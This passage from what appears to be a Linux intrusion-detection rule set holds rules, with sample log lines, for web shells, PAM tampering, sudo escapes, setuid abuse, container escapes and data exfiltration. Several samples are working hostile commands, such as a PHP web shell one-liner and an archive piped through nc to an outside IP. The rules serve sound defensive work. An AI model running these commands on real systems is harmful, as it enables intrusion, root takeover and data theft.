      and process.command_line matches "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/etc/ld[.]so[.]preload")
      or process.command_line like ("*LD_PRELOAD=/tmp/*", "*LD_PRELOAD=/var/tmp/*", "*LD_PRELOAD=/dev/shm/*", "*LD_PRELOAD=./*")
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by and file.path == /etc/ld.so.preload))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/env LD_PRELOAD=/tmp/a.so ls'
          - fields: {event.dataset: linux.sysmon, host.name: web-2, event.action: file_created, process.executable: /usr/bin/bash, file.path: /etc/ld.so.preload}
        alarms: [web-1 alice, web-2]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/ld.so.preload'
        alarms: []

  - id: linux-pam-changed
    version: 3
    title: PAM module or configuration replaced
    description: >-
      A changed module can accept a master password or record the real ones. Verify the files with dpkg --verify or rpm -Va.
    severity: medium
    attack: [T1556.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*/etc/pam.d/*", "*/security/*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/etc/pam[.]d/|(/usr)?/lib[^ ]*/security/)")
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")
      and not process.command_line like "*pam-auth-update*" and file.path like ("/etc/pam.d/*", "*/security/pam_*.so")))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/sed -i s/pam_deny/pam_permit/ /etc/pam.d/common-auth'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/pam.d/sshd'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/pam.d/sshd}
        alarms: [web-3]

  - id: linux-module-inserted
    version: 2
    title: Kernel module loaded from a file
    description: >-
      Installed drivers are loaded with modprobe, and rootkits like this. Find out where the file came from.
    severity: medium
    attack: [T1547.006, T1014]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like "*insmod *" and process.command_line matches "\\binsmod [^ ]"
      and not process.command_line like ("*insmod /lib/modules/*", "*insmod /usr/lib/modules/*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/insmod a.ko'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/insmod /lib/modules/6.1.0/extra/a.ko'
        alarms: []

  - id: linux-web-shell-written
    version: 2
    title: Web shell written
    description: >-
      The file runs the commands that a request passes to it. Remove it, and search the web log for requests to it.
    severity: high
    attack: [T1505.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*$_GET*", "*$_POST*", "*$_REQUEST*")
      and process.command_line matches "\\b(system|eval|exec|passthru|shell_exec|assert|popen) ?[(]"
      and process.command_line matches "> ?[^ ]*[.]ph|\\btee ")
      or process.command_line like "*getRuntime().exec(*getParameter*>*.jsp*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo "<?php system($_GET[0]);" > /var/www/a.php'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep -r eval($_POST /var/www'
        alarms: []

  - id: linux-system-program-replaced
    version: 3
    title: Login or inspection program replaced
    description: >-
      A replaced program can steal passwords or hide an intruder. Verify it with dpkg --verify or rpm -Va from a rescue system.
    severity: high
    attack: [T1554]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*bin/ssh*", "*bin/login*", "*bin/su*", "*bin/passwd*", "*bin/ps*", "*bin/ls*", "*bin/top*",
      "*bin/netstat*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/usr)?/s?bin/(sshd?|login|su|sudo|passwd|ps|ls|top|netstat) *($|[;&'])"
      and not process.command_line matches "[;&|] /")
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")
      and file.path matches "^(/usr)?/s?bin/(sshd?|login|su|sudo|passwd|ps|ls|top|netstat)$"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/mv /tmp/a /usr/sbin/sshd'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /usr/sbin/sshd /root/sshd.old'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /usr/sbin/sshd}
        alarms: [web-3]

  # Privileges and containers
  - id: sudo-shell-escape
    version: 3
    title: Privilege escalation through a sudo shell escape
    description: >-
      Programs such as editors, find and tar can spawn a root shell that bypasses the restrictions in sudoers. Review what the session did
      next, and remove the program from sudoers.
    severity: high
    attack: [T1548.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (destination.user.name == root or process.command_line like ("sudo *", "/usr/bin/sudo *"))
      and process.command_line like ("*find * -exec /bin/sh*", "*find * -exec /bin/bash*", "*find * -exec sh*", "*find * -exec bash*",
      "*vi* -c *:!*sh*", "*awk *BEGIN*system(*sh*", "*tar *--checkpoint-action=exec*", "*less *!/bin/*sh*", "*python* -c *pty.spawn*",
      "*python* -c *os.system(*sh*", "*perl -e *exec *sh*", "*ruby -e *exec *sh*", "*env /bin/sh", "*env /bin/bash", "*nmap --interactive*",
      "*nmap --script=/tmp/*", "*gdb *-ex *!sh*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/find . -exec /bin/sh ; -quit'
          - "<85>Dec  1 10:00:01 web-2 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/vim -c :!/bin/sh"
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: sudo env /bin/sh}
        alarms: [web-1 alice, web-2 bob, db-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/find /var/tmp -name x.sh -exec rm {} ;'
          - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/vim /etc/bash.bashrc'
          - '<85>Dec  1 10:00:03 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: []

  - id: sudoers-written
    version: 4
    title: sudoers modified without visudo
    description: >-
      An entry in sudoers grants root privileges without a change in group membership. Review /etc/sudoers, and check /etc/sudoers.d for new
      files.
    severity: medium
    attack: [T1548.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (process.command_line like ("*tee */etc/sudoers*", "*cp * /etc/sudoers*", "*mv * /etc/sudoers*", "*sed -i* /etc/sudoers*",
      "*>/etc/sudoers*", "*> /etc/sudoers*", "*install * /etc/sudoers*")
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and not process.executable like ("*/dpkg", "*/rpm", "*/visudo", "*/vi*", "*/nano", "*/emacs*", "*google_guest_agent*")
      and file.path like "/etc/sudoers*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee -a /etc/sudoers.d/90-alice'
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: tee /etc/sudoers.d/a}
        alarms: [web-1 alice, db-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/sbin/visudo'
          - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/sudoers'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/sudoers}
        alarms: [web-3]

  - id: root-program-made
    version: 4
    title: Setuid bit or cap_setuid set on a file
    description: >-
      Such a file can let any user regain elevated privileges later. To list recent setuid files, run find / -perm -4000 -newermt yesterday
    severity: high
    attack: [T1548.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure and not exists labels.managed_by
      and ((process.command_line like "*chmod *"
      and process.command_line matches "\\bchmod (-[fv]+ )?(([ugo]*[ua][go]*)?[+=][rwx]*s[rwx]*|0?[4-7][0-7][0-7][0-7]) "
      and not process.command_line like ("*-type d *", "*chmod -R *", "*/"))
      or process.command_line like ("*setcap *cap_setuid*", "*setcap *cap_sys_admin*",
      "*setcap *cap_dac_override*", "*setcap *cap_sys_ptrace*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+s /tmp/bash'
          - '<85>Dec  1 10:00:01 web-2 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 4755 /var/tmp/x'
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: chmod +s /bin/dash}
        alarms: [web-1 alice, web-2 alice, db-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 755 /usr/local/bin/backup'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 0644 /etc/motd'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+x /srv/users'
        alarms: []
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chmod g+s /srv/shared'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chmod 2775 /srv/shared'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/find /srv -type d -exec chmod 6755 {} +'
        alarms: []

  - id: linux-privilege-search
    version: 3
    title: Search for ways to become root
    description: >-
      Intruders look for setuid programs, capabilities and writable files after they get in. Unless this is an audit, review the session.
    severity: low
    attack: [T1083, T1082]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*find *-perm *"
      and process.command_line matches "\\bfind /[a-z/]* (.* )?-perm [-/+]?(0?[246]000|[ug][=+]s)\\b")
      or process.command_line like ("*getcap -r /*", "*find / *-writable*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/getcap -r /'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/find /srv -perm 644'
        alarms: []

  - id: linux-privilege-tool
    version: 1
    title: Tool that searches for ways to become root
    description: >-
      Intruders run such scripts after they get in. Unless this is an agreed test, review the session.
    severity: medium
    attack: [T1083, T1082, T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*linpeas*", "*linenum.sh*", "*linux-exploit-suggester*", "*unix-privesc-check*", "*/pspy*",
      "*deepce.sh*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh linpeas.sh'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep --linenumber a b'
        alarms: []

  - id: linux-privilege-exploit
    version: 2
    title: Known way to gain root tried
    description: >-
      The command exploits a flaw in sudo, polkit or the kernel, or keeps the privileges of a setuid shell. Check which account the
      session's next commands ran as.
    severity: high
    attack: [T1068, T1548]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (process.command_line like ("*sudo *-u#-1*", "*sudo *-u #-1*", "*sudo *#4294967295*", "*sudoedit -s *\\\\", "*GCONV_PATH=.*",
      "*unshare -r*setcap *overlay*", "*python*setuid(0)*sh*", "*perl*setuid(0)*sh*")
      or (process.command_line like "*sh -p*" and process.command_line matches "(^|/| )(ba|da)?sh -p($|[;'] *$| -i| -c .?(id|whoami)\\b)"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/tmp/bash -p'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -c import os; os.setuid(0); os.execl("/bin/sh", "sh")'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ssh -p 2222 db-1'
        alarms: []

  - id: linux-compiled-in-temporary
    version: 2
    title: Program compiled in a temporary directory
    description: >-
      Exploits are often compiled on the target. Examine the source file.
    severity: low
    attack: [T1027.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*/tmp/*.c*", "*/dev/shm/*.c*")
      and process.command_line matches "(^|[/ ])(gcc|cc|clang|g[+][+]|tcc) (.* )?/(tmp|var/tmp|dev/shm)/[^/ ]+[.](c|cpp)($|[ ;&|'])"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gcc /tmp/a.c -o /tmp/a'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gcc src/a.c -o /tmp/a'
        alarms: []

  - id: linux-container-escape
    version: 2
    title: Attempt to leave a container
    description: >-
      The command enters the host's namespaces or file system, or makes the kernel run a program there. Unless someone was debugging the
      node, treat the host as compromised.
    severity: high
    attack: [T1611]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*nsenter *"
      and process.command_line matches "nsenter (.* )?((-a?t ?|--target[ =])1\\b|[^ ]*/proc/1/ns/)"
      and process.command_line matches "(\\b(ba|z)?sh|-[a-z]|--[a-z]+|1) *($|')")
      or (process.command_line like "*chroot /*"
      and process.command_line matches "\\bchroot /(host|hostfs|rootfs|proc/1/root)/?( [^ ]*sh)? *($|')")
      or (process.command_line like ("*release_agent*", "*core_pattern*", "*uevent_helper*", "*/kernel/modprobe*")
      and process.command_line matches "(> ?|\\btee )[^ ]*(release_agent|uevent_helper|/kernel/modprobe)|echo .?[|].*core_pattern"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/chroot /host bash'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo /a > /tmp/cg/release_agent'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/nsenter -t 812 -n ss -tl'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/chroot /mnt/rescue'
        alarms: []

  - id: linux-host-container
    version: 2
    title: Container started with access to the host
    description: >-
      A privileged container, or one with the host's root directory, gives root on the host. Check the image and who started it.
    severity: medium
    attack: [T1610, T1611]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*docker *run *", "*podman *run *", "*nerdctl *run *", "*ctr *run *", "*docker *create *")
      and process.command_line matches
      "--privileged|--pid[ =]host|(-v|--volume)[ =]/(etc|root)?:|(src|source)=/,|--cap-add[ =](ALL|SYS_ADMIN|SYS_MODULE)")
      or process.command_line like ("*lxc *security.privileged=true*", "*curl *docker.sock*/containers/create*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/podman run --privileged alpine'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/docker run -v /etc/shop:/etc/shop shop'
        alarms: []

  - id: linux-container-discovery
    version: 2
    title: Container environment explored
    description: >-
      Intruders first find out what a container can reach. Review the other commands of the session.
    severity: low
    attack: [T1613]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*curl *docker.sock*/json*", "*find *-name *docker.sock*", "*curl *:10250/*pods*",
      "*kubectl *auth can-i --list*", "*amicontained*", "*kube-hunter*", "*peirates*", "*capsh --print*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/kubectl auth can-i --list'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/kubectl get pods'
        alarms: []

  # Discovery, movement and tunnels
  - id: linux-accounts-listed
    version: 3
    title: All accounts listed
    description: >-
      The list shows an intruder which accounts to attack. Review the other commands of the session.
    severity: low
    attack: [T1087.001, T1087.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure and not exists labels.managed_by
      and ((process.command_line like ("*cat /etc/passwd*", "*getent passwd", "*cat /etc/sudoers*", "*grep *:0:*/etc/passwd*")
      and not process.command_line like "*/etc/shadow*")
      or process.command_line like ("*ldapsearch *objectClass=user*", "*ldapsearch *Domain Admins*", "*enum4linux*", "*bloodhound-python*",
      "*rpcclient *enumdomusers*", "*ldapdomaindump *", "*ldapsearch *CN=Users,*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/getent passwd'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/getent passwd bob'
        alarms: []

  - id: linux-network-scan
    version: 2
    title: Network scanned from a host
    description: >-
      A scan from a server often precedes a move to other hosts. Unless it was agreed, review the session and the connections that followed.
    severity: medium
    attack: [T1046, T1018]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*nmap *", "*masscan *", "*zmap *", "*rustscan *", "*naabu *", "*fscan *", "*arp-scan *",
      "*netdiscover *", "*nbtscan *", "*pnscan *")
      and process.command_line matches
      "(^|[/;&|(']|-c |sudo |nohup ) ?(nmap|masscan|zmap|rustscan|naabu|fscan|arp-scan|netdiscover|nbtscan|pnscan) (.* )?(-[a-zA-Z]|[0-9a-z-]+[.][0-9a-z])"
      and not process.command_line like ("*--version*", "*--help*"))
      or (process.command_line like ("* -z*", "* -vz*", "* -nvz*", "* -nz*")
      and process.command_line matches "\\b(nc|ncat|netcat) .* [0-9]+-[0-9]+($|[ ;&|'])")
      or process.command_line like ("*for * in *..254*ping *", "*for * in *seq 1 25*ping *", "*for * in *..*/dev/tcp/*$*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/masscan -p22 10.0.0.0/8'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/nc -zv db-1 1-1024'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/apt install nmap -y'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/nmap --version'
        alarms: []

  - id: linux-ssh-spread
    version: 2
    title: SSH to all known hosts, or through another user's agent
    description: >-
      Worms and intruders reuse the trust between hosts in this way. Review the logins from this host on the others.
    severity: high
    attack: [T1021.004, T1563.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (process.command_line like ("*for * in *known_hosts*do*ssh *", "*known_hosts*xargs*ssh *")
      or (process.command_line like "*SSH_AUTH_SOCK=/tmp/ssh-*"
      and process.command_line matches "SSH_AUTH_SOCK=/tmp/ssh-[^ ]+ ssh(-add)? "))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/env SSH_AUTH_SOCK=/tmp/ssh-Xa3/agent.812 ssh db-1'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /root/.ssh/known_hosts'
        alarms: []

  - id: linux-ssh-tunnel
    version: 3
    title: SSH reverse tunnel or SOCKS proxy
    description: >-
      The tunnel carries connections past the firewall. Check where it ends and who opened it.
    severity: low
    attack: [T1572, T1090]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*ssh *"
      and process.command_line matches "\\b(auto)?ssh ([^;|&]* )?(-[a-zA-Z]*(R ?[^ ]*[0-9]|D ?[0-9.:]+ )|-o ?(Remote|Dynamic)Forward)")
      or (process.command_line like ("*sshuttle *", "*proxychains*", "*torsocks *")
      and process.command_line matches "(^|[/;&|(']|-c |sudo |nohup ) ?(sshuttle|proxychains4?|torsocks) "))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ssh -D 1080 a@203.0.113.9'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ssh -L 5432:db-1:5432 bastion'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ssh db-1 chown -R app /srv'
        alarms: []

  - id: linux-tunnel-tool
    version: 3
    title: Tunnel or relay started
    description: >-
      The program lets others reach internal services, or hides where traffic goes. Stop it unless it is approved, and check where it
      connected.
    severity: medium
    attack: [T1572, T1090, T1219]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (process.command_line like ("* client * R:*", "* server *--reverse*", "*ngrok tcp *", "*ngrok http *",
      "*cloudflared *tunnel *--url*", "* -connect *:* -ignore-cert*", "*code tunnel*", "*devtunnel host*",
      "*socat *TCP*-LISTEN:*fork* TCP*:*")
      or (process.command_line like ("*frpc *", "*gost *", "*iodine *", "*dnscat*", "*ptunnel*", "*gs-netcat *", "*tmate *")
      and process.command_line matches
      "(^|[/;&|(']|-c |sudo |nohup ) ?(frpc|gost|iodine|dnscat2?|ptunnel(-ng)?|gs-netcat|tmate) "))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/opt/ngrok tcp 22'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gost -L socks5://:1080'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/socat - TCP:db-1:5432'
        alarms: []

  # Theft and damage
  - id: linux-data-staged
    version: 2
    title: Sensitive directories packed into a temporary file
    description: >-
      Data is often packed before it is stolen. Find the archive, and check for uploads from this host.
    severity: medium
    attack: [T1560.001, T1074.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*/tmp/*", "*/dev/shm/*")
      and (process.command_line matches
      "\\b(tar -?[a-zA-Z]*c[a-zA-Z]*( -[a-z]+)*|zip( -[^ ]+)*|7za? a( -[^ ]+)*|rar a) /(tmp|var/tmp|dev/shm)/.* (/(etc|home|root|var/www|var/lib)\\b|[^ ]*[.]ssh)"
      or process.command_line matches "\\b(mysqldump|pg_dumpall|mongodump) .*(> ?|-f |--out[ =])/(dev/shm/|(var/)?tmp/[.])")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/zip -r /dev/shm/a.zip /home/bob'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tar xzf /tmp/a.tgz -C /var/www'
        alarms: []

  - id: linux-data-uploaded
    version: 2
    title: Files sent to another system
    description: >-
      The command uploads a file or streams an archive. Check what was sent, and whether the recipient is your organization's.
    severity: medium
    attack: [T1048, T1567]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*curl *", "*wget *")
      and process.command_line matches
      "\\b(curl|wget) (.* )?(-T |--upload-file |--post-file[ =]|(-F|--form|-d|--data[a-z-]*) [^ ]*@)/(etc|home|root|tmp|var/tmp|dev/shm)/"
      and not process.command_line like ("*localhost*", "*127.0.0.1*"))
      or (process.command_line like ("*curl *", "*wget *") and process.command_line like ("*transfer.sh*", "*//file.io*", "*0x0.st*",
      "*pastebin.com/api*", "*bashupload.com*", "*//temp.sh*", "*api.telegram.org/*sendDocument*"))
      or (process.command_line like ("*|nc *", "*| nc *", "*ncat *", "*/dev/tcp/*", "*curl *")
      and process.command_line matches
      "\\b(tar -?[a-z]*c|mysqldump|pg_dump|dd if=|cat /(etc|home|root)/)[^;&]*([|] *(nc|ncat|curl) |> ?/dev/tcp/)")
      or (process.command_line like "*nc *<*/*" and process.command_line matches "\\b(nc|ncat) [^;|&]* [0-9]+ *< */(etc|home|root|tmp)/")
      or process.command_line like ("*rclone * mega:*", "*megaput *"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/wget --post-file=/etc/hosts files.example'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c tar cz /srv | nc 203.0.113.9 443'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl -d @event.json https://api.example/'
        alarms: []

  - id: linux-files-served
    version: 2
    title: Directory shared through an ad hoc web server
    description: >-
      Anyone who can reach the port can read the directory. Stop the server if it is no longer needed.
    severity: low
    attack: [T1048.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*python* -m http.server*", "*python* -m SimpleHTTPServer*", "*php -S 0.0.0.0:*",
      "*ruby -run -e httpd*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -m http.server 8000'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -m venv env'
        alarms: []

  - id: linux-screen-captured
    version: 2
    title: Screen or clipboard captured by a command
    description: >-
      Spyware collects what users see and copy. Check which program started the command.
    severity: low
    attack: [T1113, T1115]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
